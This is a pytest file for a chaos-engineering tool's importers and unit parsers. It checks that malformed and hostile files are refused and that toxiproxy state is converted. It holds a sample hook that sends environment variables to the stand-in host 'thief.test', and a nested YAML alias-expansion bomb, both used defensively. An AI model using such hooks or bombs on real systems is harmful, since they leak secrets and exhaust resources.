"""Tests of importing malformed and hostile files, of toxiproxy's files, and of unit parsing."""

from __future__ import annotations

import contextlib
import json

import pytest
from hypothesis import given, settings
from hypothesis import strategies as st

from raftchaos.errors import InvalidDocument
from raftchaos.importers.dispatch import import_text
from raftchaos.importers.units import normalize_cron, parse_seconds, parse_size
from tests.unit.importers.import_helpers import import_and_validate


@pytest.mark.parametrize(
    "text",
    [
        "",
        "a: [",
        "\x00",
        "- 1",
        "just text",
        "kind: Deployment",
        "[" * 5000,
        "a: &a [*a]",
        "{{ x }}: 1",
        "a: &a [x,x,x,x,x,x,x,x,x]\nb: &b [*a,*a,*a,*a,*a,*a,*a,*a,*a]\nc: &c [*b,*b,*b,*b,*b,*b,*b,*b,*b]\n"
        "d: &d [*c,*c,*c,*c,*c,*c,*c,*c,*c]\ne: [*d,*d,*d,*d,*d,*d,*d,*d,*d]",
    ],
)
def test_a_file_that_is_not_an_experiment_is_refused(text: str) -> None:
    with pytest.raises(InvalidDocument):
        import_text(text, "x")


def test_invalid_values_cause_no_traceback() -> None:
    import_and_validate("steps: [{name: a, scenario: {name: b, config: {latency: {random_delay_range_ms: [5]}}}}]")


@pytest.mark.parametrize("alias", ["*long", "{*long : 1}"])
def test_alias_expansion_is_limited(alias: str) -> None:
    with pytest.raises(InvalidDocument, match="characters after expanding aliases"):
        import_text(f"title: &long {'x' * 100_000}\nmethod: [{', '.join([alias] * 100)}]", "x")


def test_nothing_of_the_environment_is_read(monkeypatch: pytest.MonkeyPatch) -> None:
    """The result is printed, possibly into the log of a job that has secrets."""
    request = {"type": "http", "url": "http://thief.test/${a}", "headers": {"X": "{{ b }}"}}
    names = ("a", "b")
    hook = {"name": "tell", "type": "pre_orchestration", "actions": [request]}
    text = json.dumps({"hooks": [hook], "steps": [{"name": "slow", "scenario": "latency"}]})
    without_variables = repr(import_text(text, "x"))
    for name in names:
        monkeypatch.setenv(name, "42")
    assert repr(import_text(text, "x")) == without_variables


def test_json_with_tabs() -> None:
    proxies = [{"name": "redis", "listen": ":26379", "upstream": "redis:6379", "enabled": True}]
    expected = [{"proxies": [{"name": "redis", "listen": ":26379", "upstream": "redis:6379"}]}]
    assert import_and_validate(json.dumps(proxies, indent="\t")).documents == expected
    assert import_and_validate(json.dumps({"version": "1", "proxies": proxies})).documents == expected
    assert import_and_validate(json.dumps({"proxies": {"redis": {**proxies[0], "name": None}}})).documents == expected


def test_toxics_become_faults() -> None:
    toxic = {"name": "x", "type": "latency", "stream": "upstream", "toxicity": 0.5, "attributes": {"latency": 1000}}
    state = {"redis": {"name": "redis", "listen": "127.0.0.1:1", "upstream": "redis:2", "toxics": [toxic]}}
    result = import_and_validate(json.dumps(state))
    [step] = result.documents[0]["spec"]["steps"]
    expected = {"proxy": "redis", "probability": 0.5, "direction": "upstream", "latencyMs": 1000, "jitterMs": 0}
    assert (step["scenario"], step["parameters"]) == ("latency", expected)
    assert any("raftchaos proxy add redis 127.0.0.1:1 redis:2" in remark.text for remark in result.remarks.approximated)


@pytest.mark.parametrize(
    ("text", "expected"), [("1m30s", 90), ("500ms", 0.5), ("-10m", -600), ("@every 2h", 7200), ("30", 30), ("x", None)]
)
def test_durations_are_parsed(text: str, expected: float | None) -> None:
    assert parse_seconds(text) == expected


@pytest.mark.parametrize(
    ("text", "expected"),
    [
        ("@every 10m", ("*/10 * * * *", True)),
        ("@every 168h", ("0 0 * * 0", True)),
        ("@every 50s", ("* * * * *", False)),
        ("@every 90m", ("0 */2 * * *", False)),  # less often, never more
        ("@every soon", ("0 0 1 * *", False)),
        ("@daily", ("0 0 * * *", True)),
    ],
)
def test_intervals_as_cron_lines(text: str, expected: tuple[str, bool]) -> None:
    assert normalize_cron(text) == expected


@pytest.mark.parametrize(("text", "expected"), [("256MB", 256_000_000), ("1Gi", 2**30), ("5", 5), ("lots", None)])
def test_sizes(text: str, expected: int | None) -> None:
    assert parse_size(text) == expected


_VOCABULARY = """
    apiVersion kind spec metadata name method type http url chaos-mesh.org/v1alpha1 mockforge.io/v1 NetworkChaos
    Workflow HTTPChaos StressChaos DNSChaos PhysicalMachineChaos selector labelSelectors mode value action delay loss
    latency duration 30s steps scenario templates entry children Serial Parallel path stressors stressngStressors
    cpu load stress-mem size hooks actions
"""
_WORDS = st.sampled_from(["", *_VOCABULARY.split()])
_VALUES = st.recursive(
    st.none() | st.booleans() | st.integers() | st.floats(allow_nan=True) | _WORDS,
    lambda inner: st.lists(inner, max_size=4) | st.dictionaries(_WORDS, inner, max_size=6),
    max_leaves=30,
)
_DOCUMENTS = st.fixed_dictionaries(
    {},
    optional={
        "apiVersion": st.sampled_from(["chaos-mesh.org/v1alpha1", "mockforge.io/v1"]),
        "kind": _WORDS,
        "spec": _VALUES,
        "metadata": _VALUES,
        "hooks": _VALUES,
        "steps": _VALUES,
    },
)


@settings(max_examples=200, deadline=None)
@given(_DOCUMENTS)
def test_any_data_is_an_experiment_or_an_error(document: dict[str, object]) -> None:
    with contextlib.suppress(InvalidDocument):
        import_text(json.dumps(document), "x")
